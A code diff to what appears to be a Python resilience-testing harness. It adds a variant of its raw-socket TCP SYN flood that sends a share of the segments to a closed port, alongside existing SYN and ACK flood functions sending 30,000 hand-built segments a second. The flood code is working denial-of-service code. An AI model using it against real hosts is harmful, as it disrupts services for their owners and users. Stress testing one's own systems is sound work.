@@ -2,6 +2,7 @@
 
 import asyncio
 import os
+import random
 import socket
 import struct
 import time
@@ -15,6 +16,7 @@ from .browser import first_request, frames, open_websocket, stun_request
 DOWNLOAD = b"GET /swarmcast.wasm HTTP/1.1\r\nHost: x\r\n\r\n"
 SMALL_WINDOW = [(socket.SOL_SOCKET, socket.SO_RCVBUF, 1024)]
 SYN, ACK = 0x02, 0x10
+CLOSED_PORT = 81
 
 
 class Load:
@@ -205,17 +207,18 @@ def dashboard_files(target):
     return load.finish("downloads")
 
 
-def flood_with_segments(target, flags, at_once=30):
+def flood_with_segments(target, flags, at_once=30, closed_port_share=0):
     """Sends 30,000 bare TCP segments a second, so many `at_once`. Answering them all would take most of the cap."""
 
     def segment(port):
-        header = struct.pack(">HH8sBBH", port, target.origin[1], os.urandom(8), 5 << 4, flags, 1024)
+        to = CLOSED_PORT if random.random() < closed_port_share else target.origin[1]
+        header = struct.pack(">HH8sBBH", port, to, os.urandom(8), 5 << 4, flags, 1024)
         pseudo_header = socket.inet_aton(target.source) + socket.inet_aton(target.origin[0]) + b"\0\6\0\x14"
         checksum = -sum(struct.unpack(">14H", pseudo_header + header)) % 0xFFFF
         return header + struct.pack(">HH", checksum, 0)
 
     segments, began = [segment(port) for port in range(1024, 31_024)], time.time()
-    answers = drop_and_count(f"tcp sport {target.origin[1]}")
+    answers = drop_and_count(f"tcp sport {{ {target.origin[1]}, {CLOSED_PORT} }}" if closed_port_share else f"tcp sport {target.origin[1]}")
     with socket.socket(socket.AF_INET, socket.SOCK_RAW, socket.IPPROTO_TCP) as raw:
         for number in range(int(len(segments) * target.time_left())):
             if number % at_once == 0:
@@ -237,6 +240,12 @@ def syn_flood(target):
 def ack_flood(target):
     "ACKs for no connection. The kernel answers each with a reset."
     return flood_with_segments(target, ACK)
+
+
+@attack()
+def syn_flood_at_two_ports(target):
+    "The same SYNs, but 1,000 a second go to a closed port, whose resets the kernel counts with the origin's replies."
+    return flood_with_segments(target, SYN, closed_port_share=1 / 30)
 
 
 @attack(standby=True)
